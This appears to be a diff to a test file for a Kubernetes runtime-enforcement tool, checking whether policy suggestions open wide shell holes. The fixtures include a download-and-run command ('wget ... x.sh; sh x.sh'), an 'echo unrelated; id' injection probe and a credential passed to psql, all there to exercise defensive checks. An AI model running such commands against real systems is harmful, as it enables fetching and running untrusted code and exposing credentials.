@@ -3,6 +3,7 @@
 import { execFileSync } from 'node:child_process';
 import { rulesForRecord } from '@runtime-enforcer/api/policy/effective-rules';
 import { decideRecorded, type RecordedExec } from '@runtime-enforcer/api/policy/recorded-exec';
+import { shellAccessOf } from '@runtime-enforcer/api/policy/shell-access';
 import { API_VERSION } from '@runtime-enforcer/api/resources/api-names';
 import { NAMESPACES } from '@runtime-enforcer/kube/resource-path';
 import { expect, it } from 'vitest';
@@ -124,7 +125,8 @@ function groupIn(cluster: FakeCluster) {
 
 /**
  * `OPEN`: the server, or the program of the question, gets a shell for an unrelated command. `WRITTEN`: an unrelated file
- * that the container wrote passes. `narrow`: only the exec of the question passes.
+ * that the container wrote passes. `WIDE`: a value or a script of an entry can be any command.
+ * `narrow`: only the exec of the question passes.
  */
 function effectOn(cluster: FakeCluster, asked: RecordedExec): string | undefined {
   const rules = rulesForRecord(policyIn(cluster).spec, PLACE, Date.now());
@@ -133,6 +135,7 @@ function effectOn(cluster: FakeCluster, asked: RecordedExec): string | undefined
   const getsShell = callers.some((caller) => passes({ ...start('echo unrelated; id'), caller }));
   if (getsShell && !(rules.executables?.imageFiles && !rules.executables.shells)) return 'OPEN';
   if ([written('/tmp/unrelated'), library('/tmp/unrelated.so')].some(passes)) return 'WRITTEN';
+  if (rules.executables?.shells && shellAccessOf([rules]) === 'allowed') return 'WIDE';
   return passes(asked) ? 'narrow' : undefined;
 }
 
@@ -164,6 +167,7 @@ async function cross(situation: Situation, places: readonly string[]): Promise<s
 
 const WITHOUT_PREVIEWS = Object.keys(PLACES).slice(0, -3);
 const NARROW = 'explain>narrow violations>narrow page>narrow';
+const WIDE = 'explain>WIDE violations>WIDE page>WIDE all>WIDE id>WIDE preview>WIDE learned>WIDE';
 const ONLY_PREVIEW = 'preview>OPEN learned>OPEN';
 const perl = (name: string) => start(`perl -e 'print "${name}"'`);
 
@@ -197,7 +201,17 @@ it.each<[string, Situation, string]>([
   [
     'texts that only wide holes fit',
     { rules: NO_SHELLS, records: [start("git -C '/repos/ann' log -1"), start("git -C '/repos/bob' log -1")] },
-    `${NARROW} all>narrow id>narrow preview>narrow learned>narrow`,
+    WIDE,
+  ],
+  [
+    'a download that is then run',
+    { rules: NO_SHELLS, records: [start('wget http://example.org/x.sh; sh x.sh')] },
+    WIDE,
+  ],
+  [
+    'a credential that no entry can stand for',
+    { rules: NO_SHELLS, records: [start(String.raw`PGPASSWORD=\{redacted:unfit} pg_dump shop`)] },
+    '',
   ],
   [
     'a value with a space beside its entry',
@@ -251,6 +265,15 @@ it.each<[string, Situation, string]>([
     'explain>narrow violations>narrow show>narrow page>narrow button=narrow all=narrow id=narrow',
   ],
   [
+    'a restricted program that protect mode has denied to the server',
+    {
+      rules: { ...ALLOW_LIST, allowedInScripts: ['/usr/bin/curl'] },
+      records: [exec('/usr/bin/curl', { reason: 'Caller', arguments: ['curl', 'example.org'] })],
+      mode: 'protect',
+    },
+    'explain>narrow page>narrow button=narrow all=narrow id=narrow',
+  ],
+  [
     'a plugin on a volume',
     { rules: ALLOW_LIST, records: [exec('/plugins/aws', { fileState: 'Volume' })] },
     'explain>narrow page>narrow all=narrow id=narrow',
@@ -286,6 +309,27 @@ it('violations leads to the ID of an honest shell command that adds to another',
   const [, id, command] = /injection: ID (\d+)\. .* "(.*)"/.exec(await print(cluster, 'violations')) ?? [];
   await print(cluster, `${command} ${id}`);
   expect(effectOn(cluster, withSender)).toBe('narrow');
+});
+
+it('explain lists a probe with a credential only from its given command', async () => {
+  const command = ['sh', '-c', 'PGPASSWORD=hunter22 psql -l'];
+  const recorded = command.with(2, String.raw`PGPASSWORD=\{redacted} psql -l`);
+  const probe = exec(SHELL, { reason: 'Command', caller: 'Runtime', arguments: recorded });
+  const rules = { ...IN_SCRIPTS, unlistedCommands: 'Deny' };
+  const cluster = createScene({ rules, records: [probe], mode: 'protect' });
+  const livenessProbe = { exec: { command } };
+  cluster.put(PODS, { metadata: { name: 'web-0' }, spec: { containers: [{ name: 'app', livenessProbe }] } });
+  const asRecorded = await print(cluster, `explain web-0 ${SHELL}`);
+  expect(asRecorded).toContain("give its command from the pod's spec");
+  expect(asRecorded).not.toMatch(/allowedCommands\+=|kubectl debug/);
+  const asGiven = await print(cluster, ['explain', 'web-0', SHELL, '--caller', 'Runtime', '--', ...command]);
+  expect(asGiven).toContain(`allowedCommands+=${JSON.stringify(command)}`);
+  expect(asGiven).toMatch(/Count: +denied/);
+
+  const listed = createScene({ rules: { ...rules, allowedCommands: [{ command }] }, records: [probe] });
+  expect(await print(listed, `explain web-0 ${SHELL} -o wide`)).toMatch(
+    /if its redacted value is not.*assumed not to be/s,
+  );
 });
 
 it('beside an injection, each printed command allows one entry', async () => {
